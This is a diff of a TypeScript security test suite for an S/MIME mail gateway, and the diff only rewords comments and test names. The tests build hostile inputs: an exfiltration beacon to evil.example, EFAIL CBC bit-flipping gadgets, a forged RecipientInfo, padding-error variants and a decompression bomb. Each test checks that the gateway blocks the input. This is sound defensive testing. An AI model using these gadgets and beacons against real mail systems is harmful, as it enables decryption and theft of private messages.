@@ -1,4 +1,4 @@
-/** Hostile S/MIME against the running gateway: what is opened, for whom, and what a reader gets. */
+/** Hostile S/MIME against a running gateway: what is decrypted, for whom, and what the reader gets. */
 import assert from 'node:assert/strict';
 import { X509Certificate } from 'node:crypto';
 import { readFileSync } from 'node:fs';
@@ -29,7 +29,7 @@ after(() => stage?.remove());
 const BEACON = '<img src="http://evil.example/';
 const HTML = `Content-Type: text/html; charset=utf-8\r\n\r\n<p>secret plans</p>${BEACON}secret"><script>steal()</script>\r\n`;
 
-/** Offset of the first block of a CBC ciphertext: behind the IV, which stands behind the algorithm's OID. */
+/** The offset of the first block of a CBC ciphertext, which follows the algorithm's OID and the IV. */
 function ivOffset(der: Buffer): number {
   const oid = Buffer.from('060960864801650304012a0410', 'hex'); // aes256-CBC, then OCTET STRING of 16
   return der.indexOf(oid) + oid.length;
@@ -39,7 +39,7 @@ function ivOffset(der: Buffer): number {
 function flipped(der: Buffer, at: number, known: string, wanted: string): Buffer {
   const out = Buffer.from(der);
   const iv = ivOffset(der);
-  // Behind the IV: [0] IMPLICIT with a two- or three-octet length (definite, as -outform DER of a small content).
+  // After the IV: [0] IMPLICIT with a two- or three-octet length (definite, as -outform DER writes for small content).
   const header =
     at === 0 ? 0 : out[iv + 16] === 0x80 && (out[iv + 17] ?? 0) > 0x80 ? (out[iv + 17] ?? 0) - 0x80 + 2 : 2;
   const before = at === 0 ? iv : iv + 16 + header + at - 16;
@@ -50,7 +50,7 @@ function flipped(der: Buffer, at: number, known: string, wanted: string): Buffer
 }
 
 describe('content in CBC mode (EFAIL)', () => {
-  it('HTML that was decrypted without a signature loads nothing any more, and the status says why', async () => {
+  it('decrypted HTML without a signature is disarmed, and the status says why', async () => {
     const mail = await stage.incoming({
       id: 't1-html',
       entity: pkcs7(stage.encrypted(HTML), 'enveloped-data'),
@@ -75,7 +75,7 @@ describe('content in CBC mode (EFAIL)', () => {
     );
   });
 
-  it('signed inside the encryption it stays as it was written', async () => {
+  it('HTML that is signed inside the encryption is left unchanged', async () => {
     const signed = pkcs7(stage.signed(HTML), 'signed-data');
     const mail = await stage.incoming({
       id: 't1-signed',
@@ -85,7 +85,7 @@ describe('content in CBC mode (EFAIL)', () => {
     assert.ok(shownText(mail).includes(BEACON));
   });
 
-  it('authenticated encryption (AES-GCM) stays as it was written', async () => {
+  it('HTML with authenticated encryption (AES-GCM) is left unchanged', async () => {
     const mail = await stage.incoming({
       id: 't1-gcm',
       entity: pkcs7(stage.encrypted(HTML, ['alice.pem'], '-aes-256-gcm'), 'authEnveloped-data'),
@@ -94,7 +94,7 @@ describe('content in CBC mode (EFAIL)', () => {
     assert.ok(shownText(mail).includes(BEACON));
   });
 
-  it('a gadget in the header makes it unreadable: withheld', async () => {
+  it('a gadget in the header makes the content unreadable, so it is withheld', async () => {
     const plain = 'Content-Type: text/plain\r\n\r\nsecret plans of the company\r\n';
     const gadget = flipped(
       stage.encrypted(plain),
@@ -108,7 +108,7 @@ describe('content in CBC mode (EFAIL)', () => {
     assert.equal(statusOf(mail), 'not-opened');
   });
 
-  it('a gadget in the body of HTML reaches nobody', async () => {
+  it('a gadget in the HTML body reaches nobody', async () => {
     const plain = `Content-Type: text/html\r\n\r\n<p>0123456789abcdef0123456789abcdef0123456789abcdefsecret plans</p>\r\n`;
     const gadget = flipped(stage.encrypted(plain), 64, plain.slice(64, 80), '<img src="//e.x/');
     const mail = await stage.incoming({ id: 't1-body', entity: pkcs7(gadget, 'enveloped-data') });
@@ -138,7 +138,7 @@ describe('direct exfiltration', () => {
     );
   });
 
-  it('nor is one that is nested below a signed part', async () => {
+  it('an encrypted part nested below a signed part is not decrypted either', async () => {
     const part = pkcs7(stage.encrypted('Content-Type: text/plain\r\n\r\nsecret plans\r\n'), 'enveloped-data');
     const mixed = `Content-Type: multipart/mixed; boundary=m\r\n\r\n--m\r\nContent-Type: text/html\r\n\r\n${BEACON}\r\n--m\r\n${part}\r\n--m--\r\n`;
     const mail = await stage.incoming({ id: 't2-signed', entity: pkcs7(stage.signed(mixed), 'signed-data') });
@@ -149,7 +149,7 @@ describe('direct exfiltration', () => {
 describe("someone else's ciphertext", () => {
   const SECRET = 'Content-Type: text/plain\r\n\r\nonly for carol\r\n';
 
-  it('encrypted to carol and mailed to alice it stays closed', async () => {
+  it('is not decrypted if it is encrypted to carol and sent to alice', async () => {
     const mail = await stage.incoming({
       id: 't3',
       entity: pkcs7(stage.encrypted(SECRET, ['carol.pem']), 'enveloped-data'),
@@ -158,7 +158,7 @@ describe("someone else's ciphertext", () => {
     assert.ok(!shownText(mail).includes('only for carol'));
   });
 
-  it('mailed to both, each reads with her own key only', async () => {
+  it('is decrypted for each of two recipients only with her own key', async () => {
     const entity = pkcs7(stage.encrypted(SECRET, ['carol.pem']), 'enveloped-data');
     const mail = `From: ${bob}\r\nTo: ${alice}, ${carol}\r\nSubject: t3\r\nMessage-ID: <t3-both@threats.example>\r\nDate: Mon, 23 Nov 2026 10:00:00 +0000\r\nMIME-Version: 1.0\r\n${entity}`;
     await submit(stage.gateway.outsidePort, { from: bob, to: [alice, carol], mail });
@@ -171,7 +171,7 @@ describe("someone else's ciphertext", () => {
     assert.ok(!shownText(other).includes('only for carol'));
   });
 
-  it("a RecipientInfo forged to name alice's certificate does not open it", async () => {
+  it("is not decrypted with a RecipientInfo forged to name alice's certificate", async () => {
     const serial = (name: string): Buffer => {
       const pem = readFileSync(join(stage.partner.folder, name));
       return Buffer.from(new X509Certificate(pem).serialNumber, 'hex');
@@ -187,7 +187,7 @@ describe("someone else's ciphertext", () => {
     assert.ok(!shownText(mail).includes('only for carol'));
   });
 
-  it('from inside nothing is opened, so nobody gets a decryption to the outside', async () => {
+  it('is never decrypted when sent from inside, so no plaintext can be sent outside', async () => {
     const entity = pkcs7(stage.encrypted(SECRET, ['carol.pem']), 'enveloped-data');
     const mail = `From: ${carol}\r\nTo: ${bob}\r\nSubject: t3-out\r\nMessage-ID: <t3-out@threats.example>\r\nDate: Mon, 23 Nov 2026 10:00:00 +0000\r\nMIME-Version: 1.0\r\n${entity}`;
     await submit(stage.gateway.insidePort, { from: carol, to: [bob], mail });
@@ -196,8 +196,8 @@ describe("someone else's ciphertext", () => {
   });
 });
 
-describe('failures that must look alike', () => {
-  it('a wrong key, wrong padding and altered content differ in nothing that leaves', async () => {
+describe('failures that must be indistinguishable', () => {
+  it('a wrong key, wrong padding and altered content produce identical output', async () => {
     const plain = 'Content-Type: text/plain\r\n\r\nthe plaintext\r\n';
     const altered = (change: (der: Buffer) => void): Buffer => {
       const der = stage.encrypted(plain);
@@ -213,7 +213,7 @@ describe('failures that must look alike', () => {
         der[at] = (der[at] ?? 0) ^ 0x55;
       }),
       'wrong-padding-2': altered((der) => der.fill(0x42, encryptedKeyAt(der), encryptedKeyAt(der) + 64)),
-      // The last octet of the last block but one: turns the padding's length into one above 16, in every run.
+      // Flips the last octet of the second-to-last block, which makes the padding length exceed 16 in every run.
       'wrong-content-padding': altered((der) => {
         der[der.length - 17] = (der[der.length - 17] ?? 0) ^ 0xff;
       }),
@@ -253,7 +253,7 @@ function compressed(content: Buffer): Buffer {
 }
 
 describe('decompression bombs', () => {
-  it('one that exceeds the budget of a mail is not opened; the process lives, the neighbour arrives', async () => {
+  it("one that exceeds a message's budget is not unpacked, the process survives, and the next message arrives", async () => {
     const header = Buffer.from('Content-Type: text/plain\r\n\r\n');
     const bomb = compressed(Buffer.concat([header, Buffer.alloc(520 * 1024 * 1024, 0x41)]));
     const [mail, neighbour] = await Promise.all([
